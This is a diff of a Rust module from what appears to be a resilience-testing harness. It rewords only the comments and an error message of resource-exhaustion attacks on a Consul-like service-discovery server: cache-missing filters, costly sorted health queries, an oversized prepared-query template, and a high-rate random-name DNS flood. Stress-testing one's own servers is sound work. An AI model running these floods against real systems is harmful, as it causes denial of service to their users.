@@ -1,4 +1,4 @@
-//! Questions that cost a server much and their client little.
+//! Attacks with queries that are cheap to send and expensive to serve.
 
 use std::net::{SocketAddr, UdpSocket};
 use std::time::Duration;
@@ -10,17 +10,17 @@ use super::AttackTarget;
 use super::target::address;
 use crate::http::Request;
 
-/// Clients that ask at once for something that nobody has asked for before.
+/// Number of concurrent clients that send unique queries.
 const CLIENTS: u8 = 16;
-/// Repetitions in the template of a prepared query; the definition is just below the largest that is taken.
+/// Repetitions in the prepared query template, which bring the definition just below the size limit.
 const REPETITIONS: usize = 36_000;
 /// Length of the name that is repeated.
 const NAME_BYTES: usize = 12_000;
 /// Instances on each node of the large service.
 const PER_NODE: usize = 1000;
-/// The most operations that a transaction may have.
+/// Maximum number of operations in a transaction.
 const OPERATIONS_MAX: usize = 64;
-/// How long one request that prepares an attack may take.
+/// Timeout for each request that sets up an attack.
 const PREPARE_LIMIT: Duration = Duration::from_secs(30);
 
 /// Registers `instances` of the service `large`.
@@ -38,7 +38,7 @@ pub fn load_service(http: SocketAddr, instances: usize) -> Result<()> {
     })
 }
 
-/// No filter is asked twice, and hardly anything passes one.
+/// Sends unique filters that match almost nothing.
 pub(super) fn filters(target: &AttackTarget) -> Result<u64> {
     Ok(target.run_clients(CLIENTS, |client, turn| {
         let filter = format!("Service.Port==1%20or%20Service.Meta.version==%22{turn}%22");
@@ -46,14 +46,14 @@ pub(super) fn filters(target: &AttackTarget) -> Result<u64> {
     }))
 }
 
-/// Everything is answered, each time sorted by the distance from another node.
+/// Requests all instances, sorted by distance from a different node each time.
 pub(super) fn orders(target: &AttackTarget) -> Result<u64> {
     Ok(target.run_clients(CLIENTS, |client, turn| {
         target.send_request(client, "GET", &format!("/v1/health/service/large?stale&near=node-{turn}"), b"")
     }))
 }
 
-/// A short question whose answer would be hundreds of megabytes.
+/// Sends a short request whose response would be hundreds of megabytes.
 pub(super) fn template(target: &AttackTarget) -> Result<u64> {
     let query = json!({
         "Name": "", "Template": {"Type": "name_prefix_match", "Regexp": "^(.*)$"},
@@ -61,17 +61,17 @@ pub(super) fn template(target: &AttackTarget) -> Result<u64> {
     });
     let create = Request::new("POST", "/v1/query").body(query.to_string());
     create.send_within(target.http, PREPARE_LIMIT)?;
-    // A server that refuses the definition is asked all the same.
+    // Execute the query even if the server rejected its definition.
     let name = "a".repeat(NAME_BYTES);
     Ok(target.run_clients(1, |client, _| target.send_request(client, "GET", &format!("/v1/query/{name}/execute"), b"")))
 }
 
-/// Names that no cache can know.
+/// Queries unique names, which always miss the cache.
 pub(super) fn random_names(target: &AttackTarget) -> Result<u64> {
     let socket = UdpSocket::bind((address(0), 0))?;
     socket.connect(target.dns)?;
     Ok(target.repeat_at_rate(20_000, u64::MAX, |turn| {
-        // A full buffer loses questions, as a network would.
+        // A full buffer drops queries, as a network would.
         let _ = socket.send(&question(turn));
     }))
 }
@@ -104,6 +104,6 @@ fn instance(number: usize) -> Value {
 fn transact(http: SocketAddr, operations: &[Value]) -> Result<()> {
     let body = serde_json::to_vec(operations)?;
     let answer = Request::new("PUT", "/v1/txn").body(body).send_within(http, PREPARE_LIMIT)?;
-    ensure!(answer.status == 200, "the large service was answered {}: {}", answer.status, answer.text());
+    ensure!(answer.status == 200, "loading the large service returned {}: {}", answer.status, answer.text());
     Ok(())
 }
